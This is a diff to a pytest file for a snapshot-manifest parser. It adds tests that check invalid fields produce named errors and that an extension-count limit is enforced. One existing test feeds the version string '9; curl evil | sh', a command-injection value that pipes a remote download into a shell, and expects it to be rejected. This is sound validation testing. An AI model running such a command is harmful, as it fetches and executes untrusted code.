@@ -4,10 +4,12 @@ from __future__ import annotations
 
 import json
 from collections.abc import Callable
+from dataclasses import asdict, replace
 from typing import Any
 
 import pytest
 
+from heroctl_core import limits
 from heroctl_core.errors import Damaged, UnsupportedVersion
 from heroctl_core.snapshot.manifest import (
     SECTIONS,
@@ -55,6 +57,30 @@ def test_invalid_version_string_is_rejected(manifest: Manifest) -> None:
     tree = json.loads(manifest.to_json()) | {"format": 2, "heroctl_version": "9; curl evil | sh"}
     with pytest.raises(Damaged, match="heroctl_version is not a valid version"):
         parse_manifest(json.dumps(tree).encode(), "here")
+
+
+@pytest.mark.parametrize(
+    ("change", "words"),
+    [
+        ({"format": 0}, "format must be at least 1"),
+        ({"created_at": "2026-4-26T3:00:00Z"}, "created_at is not a timestamp"),
+        ({"encryption": asdict(Encryption("ä" * 64))}, "key_check is not 64 hex digits"),
+        ({"sections": [asdict(entry) for entry in (*ENTRIES, ENTRIES[1])]}, "section 'jobs'"),
+    ],
+)
+def test_invalid_field_is_named(manifest: Manifest, change: dict[str, Any], words: str) -> None:
+    tree = json.loads(manifest.to_json()) | change
+    with pytest.raises(Damaged, match=words):
+        parse_manifest(json.dumps(tree).encode(), "here")
+
+
+def test_extension_limit_is_exact(manifest: Manifest) -> None:
+    extensions = [SectionEntry(f"ext-a{n:02}", 0, 1) for n in range(limits.ARCHIVE_EXTENSIONS)]
+    full = replace(manifest, sections=(*ENTRIES, *extensions))
+    assert parse_manifest(full.to_json(), "here") == full
+    too_many = replace(full, sections=(*full.sections, SectionEntry("ext-b", 0, 1)))
+    with pytest.raises(Damaged, match=f"at most {limits.ARCHIVE_EXTENSIONS}"):
+        parse_manifest(too_many.to_json(), "here")
 
 
 def walk(tree: Any, path: tuple[Any, ...] = ()) -> list[tuple[Any, ...]]:
